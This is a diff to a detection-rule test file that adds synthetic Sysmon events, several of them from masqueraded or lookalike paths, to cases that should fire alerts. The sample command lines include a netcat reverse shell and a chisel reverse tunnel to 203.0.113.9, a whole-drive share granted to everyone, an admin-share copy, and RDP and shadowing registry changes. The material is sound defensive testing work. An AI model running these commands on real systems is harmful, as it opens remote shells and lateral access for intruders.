@@ -154,6 +154,9 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\net.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'net share a=C:\ /grant:everyone,full'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\net.exe', ParentImage: 'C:\Program Files 2\a.exe',
+       CommandLine: 'net share a=C:\ /grant:everyone,full'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\net.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
@@ -162,6 +165,9 @@
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
+       CommandLine: 'cmd /c copy a.exe \\srv1\c$\Windows\Temp\a.exe'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Program Files 2\a.exe',
        CommandLine: 'cmd /c copy a.exe \\srv1\c$\Windows\Temp\a.exe'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
@@ -196,6 +202,10 @@
        Image: 'C:\Users\Public\svchost.exe',
        TargetObject: 'HKLM\SOFTWARE\Policies\Microsoft\Windows NT\Terminal Services\Shadow',
        Details: 'DWORD (0x00000004)'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
+       Image: 'E:\Windows\System32\svchost.exe',
+       TargetObject: 'HKLM\SOFTWARE\Policies\Microsoft\Windows NT\Terminal Services\Shadow',
+       Details: 'DWORD (0x00000004)'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
        Image: 'C:\Windows\system32\svchost.exe',
@@ -213,6 +223,10 @@
        Details: 'DWORD (0x00000000)', User: 'NT AUTHORITY\LOCAL SERVICE'}
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
        Image: 'C:\Users\Public\svchost.exe',
+       TargetObject: 'HKLM\System\CurrentControlSet\Control\Terminal Server\fDenyTSConnections',
+       Details: 'DWORD (0x00000000)'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
+       Image: 'E:\Windows\System32\svchost.exe',
        TargetObject: 'HKLM\System\CurrentControlSet\Control\Terminal Server\fDenyTSConnections',
        Details: 'DWORD (0x00000000)'}
   quiet:
@@ -271,6 +285,9 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\a\cloudflared.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: cloudflared.exe tunnel run --token abc}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Users\Public\openssl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'chisel.exe client 203.0.113.9:8080 R:socks'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\OpenSSH\ssh.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
@@ -279,6 +296,9 @@
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Users\ann\Desktop\AnyDesk.exe', ParentImage: 'C:\Windows\explorer.exe',
+       CommandLine: AnyDesk.exe}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Users\ann\Desktop\AnyDesk.exe', ParentImage: 'C:\Users\Public\services.exe',
        CommandLine: AnyDesk.exe}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
@@ -311,6 +331,8 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 22, Computer: ws1.example,
        Image: 'C:\Users\ann\Desktop\AnyDesk.exe', QueryName: relay-1.net.anydesk.com,
        QueryStatus: '0'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 22, Computer: ws1.example,
+       Image: 'C:\Users\Public\chrome.exe', QueryName: relay-1.net.anydesk.com, QueryStatus: '0'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 22, Computer: ws1.example,
        Image: 'C:\Program Files\Google\Chrome\Application\chrome.exe',
@@ -319,6 +341,9 @@
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 3, Computer: ws1.example,
        Image: 'C:\Users\Public\a.exe', Initiated: 'true', DestinationIp: '10.1.1.1',
+       DestinationPort: 445}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 3, Computer: ws1.example,
+       Image: 'C:\Users\Public\Microsoft\a.exe', Initiated: 'true', DestinationIp: '10.1.1.1',
        DestinationPort: 445}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 3, Computer: ws1.example,
@@ -357,6 +382,9 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\a\nc.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: nc.exe 203.0.113.9 4444 -e cmd.exe}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Program Files 2\nc.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'nc.exe 203.0.113.9 4444 -e cmd.exe'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\telnet.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
